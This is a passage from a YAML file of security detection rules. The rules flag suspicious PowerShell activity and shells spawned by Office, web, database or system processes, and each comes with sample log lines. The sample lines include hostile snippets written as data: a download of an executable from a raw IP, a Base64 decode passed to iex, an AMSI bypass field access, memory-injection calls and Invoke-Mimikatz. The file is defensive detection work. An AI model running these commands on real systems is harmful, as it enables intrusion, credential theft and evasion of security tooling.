      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\powershell.exe", "*\\pwsh.exe") or
      labels.original_file_name like ("powershell.exe", "pwsh.exe")) or event.action != process_started or process.command_line like
      ("*powershell*", "*pwsh*")) and process.command_line like ("* /w hid*", "* -w hid*", "* -w 1 *", "* -w h *", "* -win* hidden*") and
      process.command_line like ("* -nop*", "* -noni*", "* bypass*", "* -sta *", "* -c *", "* -e*") and not process.command_line like
      ("* -File *", "*:\\Program Files*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe", "CommandLine":"powershell -nop -w hidden -c hostname"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe",
            "CommandLine":"powershell -WindowStyle Hidden -NoProfile -File report.ps1"}
        alarms: []

  - id: powershell-downloads-program
    version: 1
    title: PowerShell downloaded a program or script
    description: >-
      The file was saved to disk, probably to be run next. Check the address and the file.
    severity: medium
    attack: [T1105, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*.DownloadFile(*",
      "*.DownloadFileAsync(*", "*Invoke-WebRequest *-OutFile*", "*iwr *-OutFile*", "*wget *-OutFile*", "*curl *-OutFile*",
      "*(Invoke-WebRequest): name=\"OutFile\"*") and process.command_line like ("*.exe'*", "*.exe\"*", "*.dll'*", "*.dll\"*", "*.ps1'*",
      "*.ps1\"*", "*.bat'*", "*.bat\"*", "*.vbs'*", "*.vbs\"*", "*.hta'*", "*.hta\"*", "*.scr'*", "*.scr\"*", "*.exe", "*.dll", "*.ps1",
      "*.bat", "*.vbs", "*.hta", "*.scr", "*-OutFile *.exe*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"iwr http://203.0.113.9/a -OutFile a.exe"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"iwr https://www.example.org/a -OutFile a.csv"}
        alarms: []

  - id: powershell-runs-decoded-code
    version: 1
    title: PowerShell ran code that it had decoded
    description: >-
      The script unpacks Base64, compressed or encrypted text and runs the result, so that scanners never see it as a file. Read the next
      script block of this host, which shows the result.
    severity: medium
    attack: [T1140, T1027, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*FromBase64String*",
      "*Compression.GzipStream*", "*Compression.DeflateStream*", "* -bxor*", "*SecureStringToBSTR*") and process.command_line like
      ("*iex *", "*iex(*", "*|iex*", "*| iex*", "*Invoke-Expression*", "*scriptblock]::Create*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"[Convert]::FromBase64String($a)"}
        alarms: []

  - id: powershell-obfuscated
    version: 1
    title: Obfuscated PowerShell
    description: >-
      The script assembles its commands from characters, reordered pieces or parts of variables. Read the following script blocks of this
      host, which show the result.
    severity: medium
    attack: [T1027.010, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*$env:comspec[*", "*$shellid[*",
      "*$pshome[*", "*\\*mdr\\**", "*VerbosePreference.ToString()[*", "*{1}{0}\"-f'*{1}{0}\"*", "*{1}{0}\"-f '*{1}{0}\"*",
      "*{1}{0}\" -f'*{1}{0}\"*", "*{1}{0}\" -f '*{1}{0}\"*") or process.command_line like "*+[char]*" and process.command_line matches
      "(?i)([+]\\[char\\][0-9x]+){5}" or process.command_line like "*`*" and process.command_line matches
      "(?i)[a-z]`[c-eg-mo-qsuw-z][a-z-]*`[a-z]+`[a-z]")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"& ($ShellId[1] + $ShellId[13] + 'x') $a"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"\"{0} of {1}\" -f $a, $b"}
        alarms: []

  - id: powershell-amsi-bypass
    version: 1
    title: PowerShell tampered with its own scanning or logging
    description: >-
      The script turns off the antimalware scan or the logging inside its process, so what follows may be missing. Isolate the computer.
    severity: high
    attack: [T1685, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*AmsiUtils*", "*amsiInitFailed*",
      "*AmsiScanBuffer*", "*amsiContext*", "*PSEtwLogProvider*", "*cachedGroupPolicySettings*", "*EtwEventWrite*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"$type.GetField('amsiInitFailed', $flags)"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-MpComputerStatus"}
        alarms: []

  - id: powershell-injects-code
    version: 1
    title: PowerShell allocated memory and started a thread in it
    description: >-
      This is how scripts run machine code in their own or another process. Isolate the computer, and capture its memory.
    severity: high
    attack: [T1055, T1106, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*VirtualAlloc*",
      "*NtAllocateVirtualMemory*", "*WriteProcessMemory*") and process.command_line like ("*CreateThread*", "*CreateRemoteThread*",
      "*QueueUserAPC*", "*GetDelegateForFunctionPointer*") or process.command_line like ("*Invoke-Shellcode*", "*Invoke-DllInjection*",
      "*Invoke-ReflectivePEInjection*", "*Invoke-PSInject*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"$a = $k::VirtualAlloc(0, 1, 0, 0); $k::CreateThread(0, 0, $a, 0, 0, 0)"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"$k::GetTickCount()"}
        alarms: []

  - id: powershell-loads-assembly
    version: 1
    title: PowerShell loaded a .NET program from memory
    description: >-
      The program never touches the disk, so file scanners miss it. Find out where its bytes came from.
    severity: medium
    attack: [T1620, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*Assembly]::Load(*",
      "*CurrentDomain.Load(*") and process.command_line like ("*FromBase64String*", "*DownloadData*", "*ReadAllBytes*", "*.EntryPoint*",
      "*::Load($*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"[Reflection.Assembly]::Load($bytes)"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"[Reflection.Assembly]::LoadWithPartialName('System.Web')"}
        alarms: []

  - id: powershell-steals-credentials
    version: 1
    title: PowerShell tool for stealing credentials
    description: >-
      The script belongs to a toolkit that reads passwords, hashes or tickets. Isolate the computer, and reset the passwords of everyone
      who has used it.
    severity: critical
    attack: [T1003, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*Invoke-Mimikatz*",
      "*Invoke-Mimikittenz*", "*Invoke-NinjaCopy*", "*Invoke-DCSync*", "*Invoke-PowerDump*", "*Invoke-Rubeus*", "*Invoke-SafetyKatz*",
      "*Invoke-SessionGopher*", "*Invoke-CredentialInjection*", "*Invoke-InternalMonologue*", "*Get-PassHashes*", "*Get-LSASecret*",
      "*Get-VaultCredential*", "*Get-ChromeDump*", "* -DumpCreds*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Invoke-Mimikatz"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-Credential"}
        alarms: []

  - id: powershell-impersonates
    version: 1
    title: PowerShell took the token of another process
    description: >-
      The script borrows the identity of SYSTEM or of another user. Check what it started, and reset the affected account.
    severity: high
    attack: [T1134.001, T1134.004, T1106]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*DuplicateToken*" and
      process.command_line like ("*ImpersonateLoggedOnUser*", "*CreateProcessWithToken*", "*SetThreadToken*", "*CreateProcessAsUser*") or
      process.command_line like ("*Invoke-TokenManipulation*", "*ImpersonateNamedPipeClient*", "*UpdateProcThreadAttribute*",
      "*Get-System -*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"$k::DuplicateToken($a, 2, [ref]$b); $k::SetThreadToken(0, $b)"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"[Security.Principal.WindowsIdentity]::GetCurrent()"}
        alarms: []

  - id: powershell-explores-domain
    version: 1
    title: PowerShell tool for exploring a domain
    description: >-
      These functions search a domain for administrators, sessions, shares and weak permissions. Unless this is an audit, isolate the
      computer and reset the account.
    severity: high
    attack: [T1087.002, T1069.002, T1135]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*Get-NetUser*",
      "*Get-NetGroupMember*", "*Get-NetComputer*", "*Get-NetSession*", "*Get-NetLoggedon*", "*Get-NetLocalGroup*", "*Get-NetDomain*",
      "*Get-NetForest*", "*Get-NetGPO*", "*Get-NetShare*", "*Get-DomainUser*", "*Get-DomainGroup*", "*Get-DomainComputer*",
      "*Get-DomainTrust*", "*Get-DomainGPO*", "*Get-DomainObjectAcl*", "*Invoke-ShareFinder*", "*Invoke-UserHunter*",
      "*Invoke-FileFinder*", "*Invoke-ACLScanner*", "*Invoke-EnumerateLocalAdmin*", "*Find-LocalAdminAccess*", "*Find-DomainShare*",
      "*Find-DomainUserLocation*", "*Find-InterestingDomainAcl*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Find-LocalAdminAccess"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-NetAdapter"}
        alarms: []

  - id: powershell-queries-directory
    version: 1
    title: PowerShell searched the directory without the Active Directory module
    description: >-
      Raw LDAP searches work on any computer, which is why intruders prefer them. Read the filter, and add an exception for logon scripts.
    severity: low
    attack: [T1087.002, T1018]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*adsisearcher*",
      "*DirectoryServices.DirectorySearcher*") and process.command_line like "*FindAll(*"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"([adsisearcher]'objectClass=user').FindAll()"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"([adsisearcher]'cn=ann').FindOne()"}
        alarms: []

  - id: powershell-changes-directory-rights
    version: 1
    title: Rights, delegation or policies of the domain changed by a script
    description: >-
      The change can give an account lasting control over others or over the domain. Confirm it, and review the permissions of the object.
    severity: high
    attack: [T1098, T1484.001, T1222.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*Add-DomainObjectAcl*",
      "*Add-ObjectAcl*", "*Set-DomainObjectOwner*", "*Set-DomainUserPassword*", "*-PrincipalsAllowedToDelegateToAccount*",
      "*New-MachineAccount*", "*New-GPOImmediateTask*", "*Add-ADDBSidHistory*", "*Set-ADObject*msDS-KeyCredentialLink*") or
      process.command_line like ("*dsacls* /G *Replicating Directory*", "*dsacls* /G *:GA*", "*AdminSDHolder*Set-Acl*",
      "*Set-Acl*AdminSDHolder*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Set-ADComputer fs-1 -PrincipalsAllowedToDelegateToAccount pc-7$"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Set-ADComputer fs-1 -Description Files"}
        alarms: []

  - id: powershell-guesses-passwords
    version: 1
    title: PowerShell tool for spraying passwords or passing hashes
    description: >-
      The script tries one password on many accounts, or logs on with a stolen hash. Look for the logons from this computer, and reset the
      accounts that succeeded.
    severity: high
    attack: [T1110.003, T1550.002]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*Invoke-DomainPasswordSpray*",
      "*Invoke-PasswordSpray*", "*Invoke-MSOLSpray*", "*Invoke-SMBExec*", "*Invoke-WMIExec*", "*Invoke-TheHash*", "*Invoke-SMBAutoBrute*")
      or process.command_line like "*foreach*.ValidateCredentials(*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Invoke-DomainPasswordSpray"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Test-ComputerSecureChannel"}
        alarms: []

  - id: powershell-records-input
    version: 1
    title: PowerShell recorded keys or showed a false password prompt
    description: >-
      The script captures what the user types. Isolate the computer, and change the passwords that were entered on it.
    severity: high
    attack: [T1056.001, T1056.002]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*GetAsyncKeyState*",
      "*Get-Keystrokes*", "*SetWindowsHookEx*") or process.command_line like "*PromptForCredential*" and process.command_line like
      "*GetNetworkCredential*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"$k::GetAsyncKeyState($key)"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"[Console]::ReadKey()"}
        alarms: []

  - id: powershell-remote-session
    version: 1
    title: PowerShell remoting used
    description: >-
      Commands were sent to another computer, or received from one. Check whether this account administers the target from there.
    severity: low
    attack: [T1021.006, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*Enter-PSSession -Comp*",
      "*Enter-PSSession -cn*", "*New-PSSession -Comp*", "*New-PSSession -cn*", "*Invoke-Command*-ComputerName *",
      "*(Enter-PSSession): name=\"ComputerName*", "*(New-PSSession): name=\"ComputerName*", "*HostName=ServerRemoteHost*") or
      process.executable like "*\\wsmprovhost.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Enter-PSSession -ComputerName fs-1"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-PSSession"}
        alarms: []

  - id: powershell-downgraded
    version: 1
    title: PowerShell 2 started
    description: >-
      Version 2 has neither script logging nor the antimalware scan. Find out what ran, and remove this Windows feature.
    severity: medium
    attack: [T1689, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\powershell.exe" or
      labels.original_file_name like "powershell.exe") and process.command_line like ("* -v 2*", "* -ve 2*", "* -ver 2*", "* -version 2*")
      or process.command_line like "*EngineVersion=2.*" and process.command_line like ("*HostVersion=3.*", "*HostVersion=4.*",
      "*HostVersion=5.*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe", "CommandLine":"powershell -version 2"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventTime":"2026-12-01 10:00:00", "EventID":400, "Channel":"Windows PowerShell",
            "Data":"HostVersion=5.1 EngineVersion=2.0"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventTime":"2026-12-01 10:00:00", "EventID":400, "Channel":"Windows PowerShell",
            "Data":"HostVersion=5.1 EngineVersion=5.1"}
        alarms: []

  - id: powershell-in-other-program
    version: 1
    title: PowerShell engine loaded by a signed proxy
    description: >-
      PowerShell ran inside a program such as rundll32, which evades rules and allow lists for powershell.exe. Examine that process and
      its parent.
    severity: medium
    attack: [T1059.001, T1218]
    where: >-
      event.action == command_called and process.command_line like ("*HostApplication=*", "*Host Application = *") and
      process.command_line matches
      "(?i)Host\\s?Application\\s?=\\s?[^\\s]*(rundll32|regsvr32|installutil|msbuild|regasm|mshta|notepad|spoolsv|lsass)[.]exe"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventTime":"2026-12-01 10:00:00", "EventID":400, "Channel":"Windows PowerShell",
            "Data":"HostApplication=rundll32.exe a.dll,Start"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventTime":"2026-12-01 10:00:00", "EventID":400, "Channel":"Windows PowerShell",
            "Data":"HostApplication=powershell.exe"}
        alarms: []

  - id: powershell-hides-traces
    version: 1
    title: PowerShell history erased or file times forged
    description: >-
      The script removes the record of typed commands, or makes a file look old. Review what the account did before, and examine the file.
    severity: medium
    attack: [T1070.003, T1690, T1070.006]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*-HistorySaveStyle SaveNothing*",
      "*Remove-Item*HistorySavePath*", "*Remove-Item*ConsoleHost_history*", "*del *HistorySavePath*", "*del *ConsoleHost_history*",
      "*rm *HistorySavePath*", "*rm *ConsoleHost_history*", "*Clear-Content*HistorySavePath*", "*Clear-Content*ConsoleHost_history*",
      "*Remove-Module PSReadline*", "*.CreationTime = \"*", "*.CreationTime = '*", "*.CreationTime =\"*", "*.CreationTime ='*",
      "*.CreationTime= \"*", "*.CreationTime= '*", "*.CreationTime=\"*", "*.CreationTime='*", "*.LastWriteTime = \"*",
      "*.LastWriteTime = '*", "*.LastWriteTime =\"*", "*.LastWriteTime ='*", "*.LastWriteTime= \"*", "*.LastWriteTime= '*",
      "*.LastWriteTime=\"*", "*.LastWriteTime='*", "*.LastAccessTime = \"*", "*.LastAccessTime = '*", "*.LastAccessTime =\"*",
      "*.LastAccessTime ='*", "*.LastAccessTime= \"*", "*.LastAccessTime= '*", "*.LastAccessTime=\"*", "*.LastAccessTime='*",
      "*File]::SetCreationTime*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Set-PSReadLineOption -HistorySaveStyle SaveNothing"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-History"}
        alarms: []

  - id: powershell-code-from-storage
    version: 1
    title: PowerShell ran code from the registry, a variable, DNS or a data stream
    description: >-
      Code that is kept outside ordinary files survives scans and often starts at each logon. Read the stored value, and find what
      launches it.
    severity: high
    attack: [T1027.011, T1059.001]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*iex*", "*Invoke-Expression*") and
      process.command_line matches
      "(?i)(iex|invoke-expression)[ (]+(gp |get-itemproperty|[$]env:|resolve-dnsname|nslookup|(gc|get-content) [^;]*-stream)"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"iex (gp HKCU:\\Software\\A).B"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"(gp HKCU:\\Software\\A).B"}
        alarms: []

  - id: powershell-exports-mail
    version: 1
    title: Mailboxes exported or read by a script
    description: >-
      Intruders export mail to files, or read it through Outlook. Confirm the export, and check where the files went.
    severity: medium
    attack: [T1114.002, T1114.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*New-MailboxExportRequest*",
      "*Search-Mailbox *-TargetMailbox*") or process.command_line like "*Outlook.Application*" and process.command_line like
      "*GetDefaultFolder*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"New-MailboxExportRequest -Mailbox bob -FilePath \\\\fs-1\\a\\b.pst"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Get-Mailbox bob"}
        alarms: []

  - id: powershell-profile-changed
    version: 1
    title: PowerShell profile changed by a command
    description: >-
      The profile runs in every new session, also in those of administrators. Read it, and remove what the user does not know.
    severity: medium
    attack: [T1546.013]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*Add-Content $profile*",
      "*Set-Content $profile*", "*Add-Content -Path $profile*", "*Set-Content -Path $profile*", "*>> $profile*", "*Out-File $profile*",
      "*Add-Content *profile.ps1*", "*Set-Content *profile.ps1*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Add-Content $PROFILE 'a.exe'"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Test-Path $PROFILE"}
        alarms: []

  # windows-processes.yaml
  # Execution

  - id: document-starts-shell
    version: 2
    title: Office application spawned a shell or script host
    description: >-
      An Office application such as Word, Excel or Outlook, or a PDF reader, started a command interpreter, which is typical of a
      malicious document. Isolate the computer, and search other mailboxes for the same document.
    severity: high
    attack: [T1204.002, T1059]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\winword.exe", "*\\excel.exe", "*\\powerpnt.exe",
      "*\\outlook.exe", "*\\onenote.exe", "*\\msaccess.exe", "*\\mspub.exe", "*\\visio.exe", "*\\eqnedt32.exe", "*\\wordpad.exe",
      "*\\acrord32.exe", "*\\acrobat.exe", "*\\foxitpdfreader.exe") and process.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe",
      "*\\wmic.exe", "*\\schtasks.exe", "*\\msbuild.exe", "*\\installutil.exe", "*\\msdt.exe", "*\\forfiles.exe", "*\\curl.exe")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mshta.exe", "CommandLine":"mshta", "ParentProcessName":"C:\\Office\\WINWORD.EXE"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\splwow64.exe", "CommandLine":"splwow64",
            "ParentProcessName":"C:\\Office\\WINWORD.EXE"}
        alarms: []

  - id: win-web-server-starts-shell
    version: 1
    title: Web server started a shell or a system tool
    description: >-
      A web server ran a command, as it does for a web shell or after an exploit. Search its access log for requests at this time, and its
      directories for new scripts.
    severity: high
    attack: [T1505.003, T1190, T1059]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\w3wp.exe", "*\\httpd.exe", "*\\nginx.exe", "*\\php-cgi.exe",
      "*\\tomcat*.exe", "*\\umworkerprocess.exe", "*\\ws_tomcatservice.exe") and process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe",
      "*\\certutil.exe", "*\\bitsadmin.exe", "*\\whoami.exe", "*\\net.exe", "*\\net1.exe", "*\\nltest.exe", "*\\systeminfo.exe",
      "*\\ipconfig.exe", "*\\tasklist.exe", "*\\wmic.exe", "*\\curl.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\w3wp.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\csc.exe", "ParentProcessName":"C:\\Windows\\System32\\w3wp.exe"}
        alarms: []

  - id: win-database-starts-shell
    version: 1
    title: Database server started a shell
    description: >-
      A database server ran a command of the operating system, for example through xp_cmdshell. Find the session that sent it, and check
      the applications that use the database for SQL injection.
    severity: high
    attack: [T1505.001, T1059.003]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\sqlservr.exe", "*\\mysqld.exe") and process.executable like
      ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe",
      "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe", "*\\whoami.exe", "*\\net.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname",
            "ParentProcessName":"C:\\Windows\\System32\\sqlservr.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sqldumper.exe", "CommandLine":"sqldumper",
            "ParentProcessName":"C:\\Windows\\System32\\sqlservr.exe"}
        alarms: []

  - id: win-system-process-starts-shell
    version: 1
    title: System process that never runs commands started a shell
    description: >-
      The print spooler, LSASS or a similar process started a shell, which points to an exploit or injected code. Isolate the computer,
      and check its patches and the connections to it.
    severity: high
    attack: [T1068, T1055, T1210]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\spoolsv.exe", "*\\lsass.exe", "*\\csrss.exe",
      "*\\wininit.exe", "*\\smss.exe", "*\\dns.exe", "*\\searchindexer.exe", "*\\searchprotocolhost.exe", "*\\printisolationhost.exe",
      "*\\dwm.exe", "*\\consent.exe", "*\\audiodg.exe", "*\\lsm.exe", "*\\wuauclt.exe") and process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\whoami.exe", "*\\net.exe",
      "*\\regsvr32.exe", "*\\certutil.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\spoolsv.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\splwow64.exe", "ParentProcessName":"C:\\Windows\\System32\\spoolsv.exe"}
        alarms: []

  - id: win-viewer-starts-shell
    version: 1
    title: Viewer or small accessory started a shell
    description: >-
      Programs such as the help viewer, Notepad or the troubleshooter have no reason to run commands, unless a crafted file or injected
      code makes them. Find the file that was opened and where it came from.
    severity: medium
    attack: [T1203, T1204.002, T1218]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\hh.exe", "*\\notepad.exe", "*\\calc.exe", "*\\mspaint.exe",
      "*\\winhlp32.exe", "*\\sdiagnhost.exe", "*\\msdt.exe", "*\\iexplore.exe", "*\\wmplayer.exe", "*\\winrar.exe", "*\\werfault.exe") and
